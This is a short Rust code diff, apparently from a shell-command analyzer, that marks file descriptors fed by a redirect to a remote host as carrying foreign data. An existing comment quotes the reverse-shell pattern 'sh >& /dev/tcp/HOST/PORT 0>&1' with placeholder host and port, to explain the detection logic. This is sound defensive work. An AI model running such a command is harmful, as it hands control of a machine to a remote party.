@@ -33,6 +33,12 @@ impl Walker<'_> {
             } else if host(redirect.target.source).is_some() {
                 // `sh >& /dev/tcp/HOST/PORT 0>&1` also reads its commands from the remote host.
                 taken.to_mut().is_foreign = true;
+                // A socket is readable through every descriptor that writes to it, as in `<&1`.
+                let is_numbered = redirect.descriptor.parse::<u16>().is_ok();
+                let foreign = Flow { is_foreign: true, ..Flow::default() };
+                for descriptor in if is_numbered { vec![redirect.descriptor] } else { vec!["1", "2"] } {
+                    self.define(Kind::File, &format!("/dev/fd/{descriptor}"), Vec::new(), &foreign, true);
+                }
             }
         }
         taken
